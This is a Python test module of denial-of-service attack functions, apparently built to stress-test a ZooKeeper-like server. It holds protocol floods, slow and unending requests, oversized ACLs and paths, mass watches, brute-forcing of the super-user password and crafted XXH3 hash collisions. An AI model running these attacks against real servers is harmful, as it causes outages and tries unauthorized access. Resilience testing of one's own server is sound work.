"""Things that one client without any rights can do to a server with little: each keeps it up for about a second. Every function
here is an attack; it gets the server's port and a folder of its own in the tree, and leaves what it likes behind.
A port that is a wire.SecurePort is attacked through TLS, and TLS_ATTACKS are about the handshake itself.
Refuses to judge: test_attacks.py watches what others notice.
"""

import functools
import itertools
import random
import selectors
import socket
import ssl
import subprocess
import time
from concurrent.futures import ThreadPoolExecutor, wait

import timing
import wire
from wire import *  # noqa: F403

SECONDS = 1.0
REMOVE_RECURSIVE, FILTERED_LIST, LIST_WITH_STATS_AND_DATA, CHILDREN_PAGE = 503, 500, 506, 2000
ATTACKS, TLS_ATTACKS, LARGE_STEPS = [], [], []


def attack(function):
    ATTACKS.append(function)
    return function


def large_step(function):
    """An attack that changes tens of thousands of nodes in one atomic step, for which every write has to wait."""
    LARGE_STEPS.append(function)
    return attack(function)


def tls_attack(function):
    TLS_ATTACKS.append(function)
    return function


def framed(op, record, xid=1):
    body = i32(xid) + i32(op) + record
    return i32(len(body)) + body


def ready_sockets(socks, reads):
    """Returns the readable and the writable sockets. Uses poll, because select rejects descriptors above 1,023."""
    with selectors.PollSelector() as selector:
        for sock in socks:
            selector.register(sock, selectors.EVENT_WRITE | (selectors.EVENT_READ if reads else 0))
        ready = selector.select(0.01)
    return [[key.fileobj for key, events in ready if events & wanted] for wanted in (selectors.EVENT_READ, selectors.EVENT_WRITE)]


def insist(port, requests, clients=4, reads=True, seconds=SECONDS, prepare=lambda client: None):
    """Several connections send `requests` (bytes) again and again, as fast as they are taken, and read all answers or none."""
    senders = []
    for _ in range(clients):
        client = wire.open_session(port, timeout_ms=40000)
        prepare(client)
        client.sock.setblocking(False)
        senders.append(client)
    block = requests * max(1, 65536 // len(requests))
    sent = dict.fromkeys((client.sock for client in senders), 0)
    end = time.monotonic() + seconds
    while time.monotonic() < end and sent:
        readable, writable = ready_sockets(sent, reads)
        for sock in set(readable + writable):
            try:
                if sock in readable and not sock.recv(1 << 20):
                    del sent[sock]
                elif sock in writable:
                    sent[sock] += sock.send(block[sent[sock] % len(block) :])
            except WOULD_BLOCK:
                pass
            except (ConnectionError, ssl.SSLError):
                del sent[sock]
        if not reads and not writable:
            time.sleep(0.01)
    return senders


def grow(port, base, count, data=b""):
    """A folder with so many children."""
    client = wire.open_session(port, timeout_ms=40000)
    client.create(base)
    for begin in range(0, count, 5_000):  # no request may be longer than 1 MiB
        names = range(begin, min(begin + 5_000, count))
        client.multi(*((CREATE, create_record(f"{base}/{name}", data)) for name in names))
    client.ok(CLOSE_SESSION)
    client.close()


def crowd_of(port):
    """Fewer over TLS, because each handshake takes this program milliseconds."""
    return 300 if isinstance(port, wire.SecurePort) else 1000


def open_crowd(port, count, timeout_ms):
    """Each session takes a log write, so without pings the first would expire on a slow disk before the last exists."""
    crowd, pinged = [], time.monotonic()
    for _ in range(count):
        crowd.append(wire.open_session(port, timeout_ms=timeout_ms))
        if time.monotonic() > pinged + timeout_ms / 4000:
            for member in crowd:
                member.call(PING, xid=-2)
            pinged = time.monotonic()
    return crowd


def long_list(entries=1000):
    """Entries that nobody matches, and at the end one for everybody."""
    return [(1, "digest", f"user{n}:x") for n in range(entries - 1)] + [(31, "world", "anyone")]


def many_identities(client):
    for number in range(700):
        client.send_raw(framed(AUTH, auth_record("digest", b"someone%d:p" % number), xid=-4))
    for _ in range(700):
        assert client.receive_reply().err == OK


# ---- access control


@attack
def reads_under_a_long_list(port, base):
    client = wire.open_session(port)
    client.create(base, acl=long_list())
    insist(port, framed(GET_DATA, path_watch(base)), prepare=many_identities)


@attack
def checks_under_a_long_list(port, base):
    client = wire.open_session(port)
    client.create(base, acl=long_list())
    checks = framed(MULTI, multi_record(*[(CHECK, path_version(base))] * 1000))
    insist(port, checks, prepare=many_identities)


@attack
def lists_of_repeated_entries(port, base):
    entry = i32(31) + string("x") + string("y")
    acl = i32(50_000) + entry * 50_000
    insist(port, framed(CREATE, string(base) + buffer(b"") + acl + i32(0)))


@attack
def lists_that_grow_when_they_are_stored(port, base):
    client = wire.open_session(port)
    client.create(base)
    number = iter(range(1, 1 << 30))
    senders = [wire.open_session(port) for _ in range(2)]
    for sender in senders:
        many_identities(sender)
    end = time.monotonic() + SECONDS
    while time.monotonic() < end:
        for sender in senders:
            sender.call(CREATE, create_record(f"{base}/", acl=[(next(number) << 5 | 31, "auth", "")], flags=SEQUENTIAL))


@attack
def identities_one_by_one(port, base):
    frames = b"".join(framed(AUTH, auth_record("digest", b"%d:p" % n), xid=-4) for n in range(1400))
    insist(port, frames, clients=8)


@attack
def long_identities_with_every_write(port, base):
    wire.open_session(port).create(base)
    insist(port, framed(SET_DATA, set_data_record(base, b"")), prepare=many_identities)


# ---- much for little


@attack
def reads_behind_a_write_that_makes_them_long(port, base):
    wire.open_session(port).create(base)
    requests = framed(SET_DATA, set_data_record(base, b"x" * 1_000_000)) + framed(GET_DATA, path_watch(base)) * 5000
    insist(port, requests, reads=False)


@attack
def replies_that_nobody_reads(port, base):
    grow(port, base, 50_000)
    insist(port, framed(GET_CHILDREN, path_watch(base)), clients=100, reads=False)


@attack
def the_same_node_a_thousand_times(port, base):
    wire.open_session(port).create(base, b"x" * 1_000_000)
    insist(port, framed(MULTI_READ, multi_record(*[(GET_DATA, path_watch(base))] * 2000)))


@attack
def lists_that_show_nothing(port, base):
    grow(port, base, 50_000)
    insist(port, framed(FILTERED_LIST, path_watch(base) + b"\2"))


@attack
def a_thousand_lists_that_show_nothing(port, base):
    grow(port, base, 50_000)
    insist(port, framed(MULTI_READ, multi_record(*[(FILTERED_LIST, path_watch(base) + b"\2")] * 1000)))


@attack
def lists_with_everything(port, base):
    grow(port, base, 20_000, b"x" * 50)
    insist(port, framed(LIST_WITH_STATS_AND_DATA, path_watch(base) + b"\0\1\1"), clients=20)


@attack
def pages_of_one_name(port, base):
    grow(port, base, 50_000)
    insist(port, framed(CHILDREN_PAGE, string(base) + string("3") + i32(1) + i32(0) + boolean(False)))


@attack
def ephemeral_nodes_of_a_prefix(port, base):
    def own_many(client):
        client.multi(*((CREATE, create_record(f"{base}/e", flags=EPHEMERAL | SEQUENTIAL)) for _ in range(10_000)))

    wire.open_session(port).create(base)
    insist(port, framed(GET_EPHEMERALS, string("/nothing")), prepare=own_many)


# ---- dear writes, dear refusals


@attack
def removals_that_are_refused(port, base):
    grow(port, base, 50_000)
    insist(port, framed(REMOVE_RECURSIVE, string(base) + i32(49_000)))


@attack
def removals_that_are_not(port, base):
    client = wire.open_session(port, timeout_ms=40000)
    for number in range(3):
        grow(port, f"{base}-{number}", 30_000)
    for number in range(3):
        client.send_raw(framed(REMOVE_RECURSIVE, string(f"{base}-{number}") + i32(100_000)))
    for _ in range(3):
        assert client.receive_reply().err == OK


@attack
def many_removals_in_one_multi(port, base):
    client = wire.open_session(port, timeout_ms=40000)
    client.create(base)
    for _ in range(2):
        names = [f"{base}/{n}" for n in range(6000)]
        client.multi(*((CREATE, create_record(name)) for name in names))
        client.send_raw(framed(MULTI, multi_record(*((REMOVE_RECURSIVE, string(name) + i32(9)) for name in names))))
        assert client.receive_reply().err == OK


@attack
def long_multis(port, base):
    wire.open_session(port).create(base)
    insist(port, framed(MULTI, multi_record(*[(SET_DATA, set_data_record(base, b""))] * 15_000)), clients=10)


@attack
def long_multis_that_fail_at_their_end(port, base):
    wire.open_session(port).create(base)
    ops = [(SET_DATA, set_data_record(base, b""))] * 15_000 + [(CHECK, path_version("/none"))]
    insist(port, framed(MULTI, multi_record(*ops)), clients=10)


@attack
def large_writes(port, base):
    wire.open_session(port).create(base)
    insist(port, framed(SET_DATA, set_data_record(base, b"x" * 1_000_000)), clients=10)


@attack
def statistics_of_a_quota_again_and_again(port, base):
    grow(port, base, 50_000)
    client = wire.open_session(port)
    home = f"/zookeeper/quota{base}"
    client.create(home)
    create = framed(CREATE, create_record(f"{home}/zookeeper_stats"))
    insist(port, create + framed(DELETE, path_version(f"{home}/zookeeper_stats")))


@attack
def syncs(port, base):
    insist(port, framed(SYNC, string("/" + "s" * 50)), clients=20)


# ---- watches


def watchers_of(port, path):
    crowd = open_crowd(port, 500, timeout_ms=40000)
    for client in crowd:
        client.ok(ADD_WATCH, path_version(path, 1))
    return crowd


@attack
def many_watches_at_once(port, base):
    paths = [f"{base}/{number:040}" for number in range(200_000)]
    insist(port, framed(SET_WATCHES, set_watches_record(2**62, exist=paths), xid=-8), clients=2)


@attack
def long_paths_that_are_watched(port, base):
    client = wire.open_session(port, timeout_ms=40000)
    end = time.monotonic() + SECONDS
    number = 0
    while time.monotonic() < end:
        paths = [f"{base}/{number + n}".ljust(50_000, "x") for n in range(300)]
        client.send_raw(framed(SET_WATCHES, set_watches_record(2**62, exist=paths), xid=-8))
        if client.receive_reply().err != OK:
            client = wire.open_session(port, timeout_ms=40000)
        number += 300


def make_levels(port, base, count):
    """Nodes below each other. Returns their paths."""
    client, paths = wire.open_session(port), [base + "/d" * level for level in range(count)]
    for begin in range(0, count, 100):
        client.multi(*((CREATE, create_record(path)) for path in paths[begin : begin + 100]))
    return paths


def recursive_watcher(port, paths):
    client = wire.open_session(port, timeout_ms=40000)
    client.send_raw(framed(SET_WATCHES2, set_watches_record(2**62, (), (), (), (), paths), xid=-8))
    assert client.receive_reply().err == OK
    return client


@attack
def watches_on_thousands_of_levels(port, base):
    """One writer after the other, so that some are on another thread than the watcher, and do not wait for that one."""
    paths = make_levels(port, base, 2000)
    watcher, write = recursive_watcher(port, paths), framed(SET_DATA, set_data_record(paths[-1], b""))
    return watcher, [insist(port, write, clients=1, seconds=SECONDS / 4) for _ in range(4)]


@large_step
def a_removal_below_watches_on_every_level(port, base):
    """As deep as so many nodes may be that go in one step."""
    paths = make_levels(port, base, 9)
    folder = paths[-1] + "/f"
    grow(port, folder, 99_000)
    watcher = recursive_watcher(port, paths)
    wire.open_session(port).ok(REMOVE_RECURSIVE, string(folder) + i32(100_000))
    time.sleep(SECONDS)
    return watcher


@attack
def a_crowd_that_watches_one_node(port, base):
    wire.open_session(port).create(base)
    crowd = watchers_of(port, base)
    insist(port, framed(SET_DATA, set_data_record(base, b"")))
    return crowd


@attack
def a_crowd_that_hears_of_a_long_multi(port, base):
    """Two and a half million events in one step."""
    writer = wire.open_session(port, timeout_ms=40000)
    writer.create(base)
    crowd = watchers_of(port, base)
    writer.multi(*[(SET_DATA, set_data_record(base, b""))] * 5000)
    time.sleep(SECONDS)
    return crowd


@attack
def two_crowds_that_hear_in_turn_and_write(port, base):
    grow(port, base, 2)
    crowd = watchers_of(port, f"{base}/0") + watchers_of(port, f"{base}/1")
    crowd[0].send(MULTI, multi_record(*[(SET_DATA, set_data_record(f"{base}/{n % 2}", b"")) for n in range(8000)]))
    for client in crowd:
        client.send(SET_DATA, set_data_record(base, b""))
    time.sleep(SECONDS)
    return crowd


@attack
def a_million_watches_that_fire_in_one_step(port, base):
    grow(port, base, 5000)
    watches = framed(SET_WATCHES, set_watches_record(2**62, [f"{base}/{n}" for n in range(5000)]), xid=-8)
    crowd = open_crowd(port, 200, timeout_ms=40000)
    for client in crowd:
        client.send_raw(watches)
        assert client.receive_reply().err == OK
    wire.open_session(port).ok(REMOVE_RECURSIVE, string(base) + i32(100_000))
    time.sleep(SECONDS)
    return crowd


@attack
def lists_of_many_watches(port, base):
    client = wire.open_session(port, timeout_ms=40000)
    client.send_raw(framed(SET_WATCHES, set_watches_record(2**62, exist=[f"{base}/{n}" for n in range(300_000)]), xid=-8))
    assert client.receive_reply().err == OK
    with wire.connect(port) as sock, ThreadPoolExecutor() as pool:
        sock.settimeout(60)
        sock.sendall(b"wchc")
        listing = pool.submit(sock.makefile("rb").read)
        # The admin thread has a low priority. On a busy machine, the session could expire before its watches are listed.
        while wait([listing], timeout=5).not_done:
            client.call(PING, xid=-2)

    count = listing.result().count(base.encode())
    assert count == 300_000, count


# ---- names that collide

XXH3_SECRET = bytes.fromhex(
    "b8fe6c3923a44bbe7c01812cf721ad1cded46de9839097db7240a4a4b7b3671fcb79e64eccc0e578825ad07dccff7221b8084674f743248ee03590e6813a264c"
    "3c2852bb91c300cb88d0658b1b532ea371644897a20df94e3819ef46a9deacd8"
    "a8fa763fe39c343ff9dcbbc7c70b4f1d8a51e04bcdb45931c89f7ec9d9787364"
)
LETTERS = bytes(set(range(ord("!"), ord("~") + 1)) - set(b"/:"))


def words_in_ratio(secret, dice):
    """Two words of eight letters that are as 1021 to 1023, once `secret` is added without carries."""
    secret = int.from_bytes(secret, "little")
    while True:
        part = (int.from_bytes(bytes(dice.choices(LETTERS, k=8)), "little") ^ secret) // 1023
        words = [(part * times ^ secret).to_bytes(8, "little") for times in (1021, 1023)]
        if not b"".join(words).translate(None, LETTERS):
            return words


@functools.cache
def colliding_ends():
    """4,096 texts that all give one XXH3 behind the same 32 bytes, unless that has a seed. It sums a product for every 16 of 240 bytes."""
    dice, choices = random.Random(1), []
    for at in (*range(32, 128, 16), *range(3, 99, 16)):
        (a, b), (c, d) = words_in_ratio(XXH3_SECRET[at : at + 8], dice), words_in_ratio(XXH3_SECRET[at + 8 : at + 16], dice)
        choices.append((a + d, b + c))
    return [b"".join(parts).decode() + "x" * 16 for parts in itertools.product(*choices)]


def colliding_paths(base):
    return ["/" + base[1:][-31:].rjust(31, "x") + end for end in colliding_ends()]


@attack
def watches_whose_paths_collide(port, base):
    insist(port, framed(SET_WATCHES, set_watches_record(2**62, exist=colliding_paths(base)), xid=-8))


@attack
def nodes_whose_paths_collide(port, base):
    paths = colliding_paths(base)[:3400]
    multis = ([(CREATE, create_record(path)) for path in paths], [(DELETE, path_version(path)) for path in paths])
    insist(port, b"".join(framed(MULTI, multi_record(*ops)) for ops in multis), clients=1)


@attack
def lists_that_collide(port, base):
    """Permissions, the scheme and two lengths are the first 26 bytes that are hashed."""
    client = wire.open_session(port, timeout_ms=40000)
    creates = [(CREATE, create_record(f"{base}-", acl=[(31, "digest", "user:x" + end)], flags=EPHEMERAL | SEQUENTIAL)) for end in colliding_ends()]
    for begin in (0, 2048) * 3:
        client.multi(*creates[begin : begin + 2048])
    client.ok(CLOSE_SESSION)


# ---- sessions and connections


def close_together(clients):
    for client in clients:
        client.send(CLOSE_SESSION)
    for client in clients:
        client.receive_reply()


@attack
def sessions_that_end_together(port, base):
    wire.open_session(port).create(base)
    crowd = open_crowd(port, crowd_of(port), timeout_ms=40000)
    for client in crowd:
        client.send(MULTI, multi_record(*[(CREATE, create_record(f"{base}/e", flags=EPHEMERAL | SEQUENTIAL))] * 10))
    for client in crowd:
        client.receive_reply()
    close_together(crowd)


@attack
def sessions_one_after_the_other(port, base):
    hello = i32(45) + wire.Connection.handshake_record(timeout_ms=4000)
    end = time.monotonic() + SECONDS
    while time.monotonic() < end:
        with wire.connect(port) as sock:
            sock.sendall(hello)


@attack
def requests_byte_by_byte(port, base):
    clients = [wire.open_session(port) for _ in range(50)]
    frame = framed(GET_DATA, path_watch("/"))
    end = time.monotonic() + SECONDS
    while time.monotonic() < end:
        for byte in range(len(frame)):
            for client in clients:
                client.send_raw(frame[byte : byte + 1])
        for client in clients:
            client.receive_reply()


@attack
def requests_that_never_end(port, base):
    clients = [wire.open_session(port) for _ in range(40)]
    begin = i32(16 << 20) + i32(-8) + i32(SET_WATCHES) + bytes(1 << 20)
    for _ in range(8):
        for client in clients:
            try:
                client.send_raw(begin)
            except (ConnectionError, ssl.SSLEOFError):
                pass
            begin = bytes(1 << 20)


@attack
def passwords_of_the_super_user(port, base):
    insist(port, b"".join(framed(AUTH, auth_record("digest", b"super:%d" % n), xid=-4) for n in range(100)), clients=10)


@attack
def words_of_operators(port, base):
    end = time.monotonic() + SECONDS
    while time.monotonic() < end:
        for word in (b"mntr", b"dump", b"wchp", b"cons"):
            with wire.connect(port) as sock:
                sock.sendall(word)


@attack
def clients_that_vanish(port, base):
    """As after a cut network: a thousand sessions with ten nodes each end in the same moment."""
    wire.open_session(port).create(base)
    crowd = open_crowd(port, crowd_of(port), timeout_ms=4000)
    for client in crowd:
        client.send(MULTI, multi_record(*[(CREATE, create_record(f"{base}/e", flags=EPHEMERAL | SEQUENTIAL))] * 10))
    for client in crowd:
        client.receive_reply()
        client.close()
    time.sleep(5.5)
    left, _ = wire.open_session(port).children(base)
    assert not left, f"{len(left)} nodes of sessions that are gone"


@attack
def eight_thousand_clients_that_fall_silent(port, base):
    """Their connections stay, so the server has to close them, too. Fewer through TLS."""
    client = wire.open_session(port, timeout_ms=40000)
    client.create(base)
    creates = multi_record(*[(CREATE, create_record(f"{base}/e", flags=EPHEMERAL | SEQUENTIAL))] * 10)
    crowd, pinged = [], time.monotonic()
    for _ in range(8000 if crowd_of(port) == 1000 else 1000):
        crowd.append(wire.open_session(port, timeout_ms=12000))
        crowd[-1].ok(MULTI, creates)
        # Each session takes two log writes, so on a slow disk the first would expire before the last exists.
        if time.monotonic() > pinged + 3:
            client.exists(base)
            for member in crowd:
                member.send(PING)
            pinged = time.monotonic()
    assert client.ok(GET_ALL_CHILDREN_NUMBER, string(base)).i32() == 10 * len(crowd)
    for member in crowd:
        member.send(PING)
    silent_since = time.monotonic()
    wire.eventually(lambda: client.ok(GET_ALL_CHILDREN_NUMBER, string(base)).i32() == 0)
    timing.record("expiry of all sessions", time.monotonic() - silent_since)


@attack
def connections_that_say_nothing(port, base):
    end = time.monotonic() + SECONDS
    while time.monotonic() < end:
        socks = [wire.connect(port) for _ in range(50)]
        for sock in socks:
            sock.close()


@attack
def handshakes_that_are_ahead(port, base):
    """Each claims to have seen a transaction that is yet to come, and waits for it."""
    crowd = [wire.Connection(port) for _ in range(1000)]
    for client in crowd:
        client.send_frame(client.handshake_record(timeout_ms=40000, last_zxid=2**62))
    insist(port, framed(SET_DATA, set_data_record("/", b"")))


@attack
def bytes_without_sense(port, base):
    end = time.monotonic() + SECONDS
    number = 0
    while time.monotonic() < end:
        number += 1
        with wire.connect(port) as sock:
            client = wire.open_session(port)
            sock.sendall(bytes((number * 7 + at * 31) % 256 for at in range(200)))
            client.send_raw(i32(200) + bytes((number * 13 + at * 17) % 256 for at in range(200)))
            client.close()


@attack
def pings(port, base):
    insist(port, framed(PING, b"", xid=-2), clients=20)


# ---- more of each kind


@attack
def lists_that_are_read(port, base):
    client = wire.open_session(port)
    client.create(base, acl=long_list())
    insist(port, framed(GET_ACL, string(base)), clients=20)


@attack
def identities_that_are_read(port, base):
    insist(port, framed(WHO_AM_I, b""), prepare=many_identities, clients=10)


@attack
def changes_that_somebody_may_not_see(port, base):
    """Thousands of nodes with a long list, all watched by one connection that has many identities, change in one step."""
    client = wire.open_session(port, timeout_ms=40000)
    client.create(base)
    acl = [(31, "digest", f"user{n}:x") for n in range(999)]
    client.create(f"{base}/0", acl=acl)
    watcher = wire.open_session(port, timeout_ms=40000)
    many_identities(watcher)
    watcher.ok(ADD_WATCH, path_version(base, 1))
    for begin in range(0, 300, 30):
        client.multi(*((CREATE, create_record(f"{base}/{begin + n}-", acl=acl)) for n in range(30)))
    for _ in range(5):
        deletes = [(DELETE, path_version(f"{base}/{n}-")) for n in range(300)]
        client.call(MULTI, multi_record(*deletes))
        for begin in range(0, 300, 30):
            client.multi(*((CREATE, create_record(f"{base}/{begin + n}-", acl=acl)) for n in range(30)))


@attack
def quotas_on_many_levels(port, base):
    client = wire.open_session(port, timeout_ms=40000)
    path, quota = base, f"/zookeeper/quota{base}"
    for _ in range(400):
        client.multi(
            (CREATE, create_record(path)),
            (CREATE, create_record(quota)),
            (CREATE, create_record(f"{quota}/zookeeper_limits", b"count=1000,bytes=1000000")),
            (CREATE, create_record(f"{quota}/zookeeper_stats")),
        )
        path, quota = path + "/d", quota + "/d"
    # Beside them: no level has a quota for this one, and each might.
    beside = base[:-1] + "-" + path[len(base) : -len("/d")]
    for depth in range(len(base), len(beside) + 1, 2):
        client.send(CREATE, create_record(beside[:depth]))
    for _ in range(len(base), len(beside) + 1, 2):
        client.receive_reply()
    insist(port, framed(SET_DATA, set_data_record(beside, b"x")))


@attack
def paths_of_a_megabyte(port, base):
    path = "/" + "/".join("d" * 500_000)
    insist(port, framed(EXISTS, path_watch(path)) + framed(GET_CHILDREN, path_watch(path)), clients=4)


@attack
def creates_with_paths_of_a_megabyte(port, base):
    insist(port, framed(CREATE, create_record("/" + "/".join("d" * 500_000))), clients=4)


@attack
def watches_set_and_removed(port, base):
    insist(port, framed(ADD_WATCH, path_version(base, 1)) + framed(REMOVE_WATCHES, path_version(base, 5)), clients=10)


@attack
def many_pages_at_once(port, base):
    grow(port, base, 50_000)
    page = (CHILDREN_PAGE, string(base) + string("") + i32(0) + i32(0) + boolean(False))
    insist(port, framed(MULTI_READ, multi_record(*[page] * 1000)))


@attack
def trees_that_grow_and_go(port, base):
    client = wire.open_session(port, timeout_ms=40000)
    for _ in range(3):
        grow(port, base, 20_000)
        client.ok(REMOVE_RECURSIVE, string(base) + i32(100_000))


@attack
def nodes_that_change_places(port, base):
    """One step that makes and deletes the same node thousands of times."""
    client = wire.open_session(port)
    client.create(base)
    ops = [(CREATE, create_record(f"{base}/x")), (DELETE, path_version(f"{base}/x"))] * 6000
    insist(port, framed(MULTI, multi_record(*ops)))


@attack
def writes_whose_answers_nobody_reads(port, base):
    wire.open_session(port).create(base)
    insist(port, framed(CREATE2, create_record(f"{base}/n", flags=SEQUENTIAL)), clients=20, reads=False)


@attack
def attempts_to_reconfigure(port, base):
    insist(port, framed(RECONFIG, string(None) * 3 + i64(-1)), clients=10)


# ---- steps that are large by themselves


@attack
def watches_that_go_with_their_connection(port, base):
    client = wire.open_session(port, timeout_ms=40000)
    for begin in range(0, 600_000, 200_000):
        paths = [f"{base}/{number}" for number in range(begin, begin + 200_000)]
        client.send_raw(framed(SET_WATCHES, set_watches_record(2**62, exist=paths), xid=-8))
        assert client.receive_reply().err == OK
    client.close()
    time.sleep(SECONDS)


@large_step
def a_session_that_owns_a_hundred_thousand_nodes(port, base):
    wire.open_session(port).create(base)
    client = wire.open_session(port, timeout_ms=40000)
    for _ in range(20):
        client.multi(*[(CREATE, create_record(f"{base}/", flags=EPHEMERAL | SEQUENTIAL))] * 5000)
    client.ok(CLOSE_SESSION)
    assert not wire.open_session(port).children(base)[0]


@large_step
def a_subtree_of_a_hundred_thousand_nodes(port, base):
    grow(port, base, 99_999)
    client = wire.open_session(port, timeout_ms=40000)
    client.ok(REMOVE_RECURSIVE, string(base) + i32(100_000))


@large_step
def a_subtree_that_changes_as_it_goes(port, base):
    """Something is proposed in it, so each of its hundred thousand nodes is looked at before."""
    grow(port, base, 99_999)
    client = wire.open_session(port, timeout_ms=40000)
    ops = (SET_DATA, set_data_record(f"{base}/0", b"")), (REMOVE_RECURSIVE, string(base) + i32(100_000))
    client.ok(MULTI, multi_record(*ops))
    client.create(base)


@attack
def a_subtree_below_a_long_path(port, base):
    """The tree keeps the long name once; the paths together are 500 MB."""
    client, long = wire.open_session(port, timeout_ms=40000), base + "x" * 100_000
    client.create(long)
    for number in range(5000):
        client.create(f"{long}/{number}")
    client.call(REMOVE_RECURSIVE, string(long) + i32(100_000))


@attack
def a_gigabyte_that_goes_in_one_step(port, base):
    client = wire.open_session(port, timeout_ms=40000)
    for number in range(1000):
        client.create(f"{base}-{number}", bytes(1_000_000), flags=EPHEMERAL)
    client.ok(CLOSE_SESSION)


@large_step
def a_session_with_a_node_in_each_of_many_folders(port, base):
    grow(port, base, 100_000)
    client = wire.open_session(port, timeout_ms=40000)
    for begin in range(0, 100_000, 2000):
        client.multi(*((CREATE, create_record(f"{base}/{begin + n}/e", flags=EPHEMERAL)) for n in range(2000)))
    client.ok(CLOSE_SESSION)


@large_step
def a_subtree_of_ephemeral_nodes(port, base):
    owners = [wire.open_session(port, timeout_ms=40000) for _ in range(9)]
    owners[0].create(base)
    for owner in owners * 11:
        owner.multi(*[(CREATE, create_record(f"{base}/e", flags=EPHEMERAL | SEQUENTIAL))] * 1000)
    owners[0].ok(REMOVE_RECURSIVE, string(base) + i32(100_000))


@large_step
def a_subtree_of_many_folders_that_is_watched(port, base):
    """Every folder has to be checked, and needs a search for recursive watches of its own."""
    grow(port, base, 49_000)
    client = wire.open_session(port, timeout_ms=40000)
    for begin in range(0, 49_000, 1000):
        client.multi(*((CREATE, create_record(f"{base}/{begin + n}/e")) for n in range(1000)))
    watcher = recursive_watcher(port, [base, f"{base}/0"])
    client.ok(REMOVE_RECURSIVE, string(base) + i32(100_000))
    time.sleep(SECONDS)
    return watcher


@attack
def a_crowd_with_multis_that_are_not_quite_long(port, base):
    wire.open_session(port).create(base)
    ops = [(CREATE, create_record(f"{base}/x")), (DELETE, path_version(f"{base}/x"))] * 1500
    insist(port, framed(MULTI, multi_record(*ops)), clients=32)


@large_step
def the_longest_multis_that_fit_a_request(port, base):
    """With short paths, of nodes that are all over the tree's memory."""
    client = wire.open_session(port, timeout_ms=40000)
    paths = [f"/{number:x}" for number in range(45_000)]
    for begin in range(0, len(paths), 19_000):
        client.multi(*((CREATE, create_record(path)) for path in paths[begin : begin + 19_000]))
    client.multi(*((DELETE, path_version(path)) for path in paths))


@large_step
def a_subtree_with_a_watch_on_every_node(port, base):
    grow(port, base, 99_000)
    watchers = [wire.open_session(port, timeout_ms=40000) for _ in range(2)]
    for watcher in watchers:
        watcher.send_raw(framed(SET_WATCHES, set_watches_record(2**62, data=[f"{base}/{n}" for n in range(99_000)]), xid=-8))
        assert watcher.receive_reply().err == OK
    wire.open_session(port).ok(REMOVE_RECURSIVE, string(base) + i32(100_000))
    time.sleep(SECONDS)
    return watchers


def large_sessions(port, base, timeout_ms):
    clients = [wire.open_session(port, timeout_ms=timeout_ms) for _ in range(5)]
    clients[0].create(base)
    creates = multi_record(*[(CREATE, create_record(f"{base}/e", flags=EPHEMERAL | SEQUENTIAL))] * 2000)
    for client in clients * 40:
        client.ok(MULTI, creates)
    return clients


@large_step
def large_sessions_that_close_together(port, base):
    close_together(large_sessions(port, base, 40000))


@large_step
def large_sessions_that_expire_together(port, base):
    large_sessions(port, base, 4000)
    client = wire.open_session(port)
    wire.eventually(lambda: client.ok(GET_ALL_CHILDREN_NUMBER, string(base)).i32() == 0, within_s=30)


@large_step
def large_removals_one_after_the_other(port, base):
    clients = [wire.open_session(port, timeout_ms=40000) for _ in range(4)]
    for number in range(4):
        grow(port, f"{base}-{number}", 99_000)
    for number, client in enumerate(clients):
        client.send(REMOVE_RECURSIVE, string(f"{base}-{number}") + i32(100_000))
    for client in clients:
        assert client.receive_reply().err == OK


def own_and_close(port, prefix, most, at_once):
    """A session makes ephemeral nodes until they are refused, beside one that stays, and ends."""
    client = wire.open_session(port, timeout_ms=40000)
    client.create(prefix)
    for _ in range(0, most, at_once):
        client.call(MULTI, multi_record(*[(CREATE, create_record(prefix, flags=EPHEMERAL | SEQUENTIAL))] * at_once))
    client.ok(CLOSE_SESSION)


@large_step
def a_session_with_nodes_far_down(port, base):
    own_and_close(port, make_levels(port, base, 100)[-1] + "/e", 100_000, 1000)


@large_step
def a_session_with_long_names(port, base):
    own_and_close(port, base + "x" * 100_000, 4000, 10)


def grow_long_names(port, base):
    client = wire.open_session(port, timeout_ms=40000)
    client.create(base)
    for number in range(100):
        client.create(f"{base}/{'x' * 900_000}{number}")


@attack
def short_names_among_long_ones(port, base):
    grow_long_names(port, base)
    insist(port, framed(CREATE, create_record(f"{base}/a")) + framed(DELETE, path_version(f"{base}/a")))


@attack
def lists_that_hide_long_names(port, base):
    grow_long_names(port, base)
    insist(port, framed(FILTERED_LIST, path_watch(base) + b"\2"))


@attack
def permissions_of_a_large_node(port, base):
    wire.open_session(port).create(base, bytes(1_000_000))
    insist(port, framed(SET_ACL, set_acl_record(base, OPEN)))


@attack
def lists_that_go_in_one_step(port, base):
    """Six million entries, each list a little different."""
    client, same = wire.open_session(port, timeout_ms=40000), acl_list(long_list(999))[4:]
    for number in range(6000):
        acl = i32(1000) + acl_list([(1, "digest", f"own{number}:x")])[4:] + same
        client.ok(CREATE, string(f"{base}-{number}") + buffer(b"") + acl + i32(EPHEMERAL))
    client.ok(CLOSE_SESSION)
    time.sleep(SECONDS)


def set_quota(port, base, stats):
    client, home = wire.open_session(port), f"/zookeeper/quota{base}"
    client.create(home)
    client.create(f"{home}/zookeeper_limits", b"count=1000000")
    client.create(f"{home}/zookeeper_stats")
    client.set_data(f"{home}/zookeeper_stats", stats)


@attack
def a_quota_with_a_long_text(port, base):
    wire.open_session(port).create(base)
    set_quota(port, base, b"count=1," * 10_000 + b"bytes=none")
    insist(port, framed(SET_DATA, set_data_record(base, b"")))


@large_step
def a_subtree_that_a_quota_counts(port, base):
    grow(port, base, 99_000)
    set_quota(port, base, b"count=99001,bytes=0")
    wire.open_session(port).ok(REMOVE_RECURSIVE, string(base) + i32(100_000))


@attack
def long_lists_between_writes(port, base):
    grow(port, base, 100_000)
    insist(port, framed(SET_DATA, set_data_record(base, b"")) + framed(GET_CHILDREN, path_watch(base)), clients=50)


@attack
def a_list_that_is_long(port, base):
    grow(port, base, 1_000_000)
    insist(port, framed(GET_CHILDREN2, path_watch(base)), clients=4)


@attack
def a_quota_for_many_nodes(port, base):
    grow(port, base, 200_000)
    client = wire.open_session(port, timeout_ms=40000)
    home = f"/zookeeper/quota{base}"
    client.create(home)
    client.create(f"{home}/zookeeper_limits", b"count=1000000,bytes=-1")
    client.create(f"{home}/zookeeper_stats")


# ---- before anybody is known


def first_words(context=None):
    """What a client with TLS sends first."""
    incoming, outgoing = ssl.MemoryBIO(), ssl.MemoryBIO()
    client = (context or wire.as_alice()).wrap_bio(incoming, outgoing, server_hostname="localhost")
    try:
        client.do_handshake()
    except ssl.SSLWantReadError:
        return outgoing.read()


def plain(port):
    """A socket without TLS to a port that wants it."""
    return socket.create_connection(("127.0.0.1", int(port)))


@tls_attack
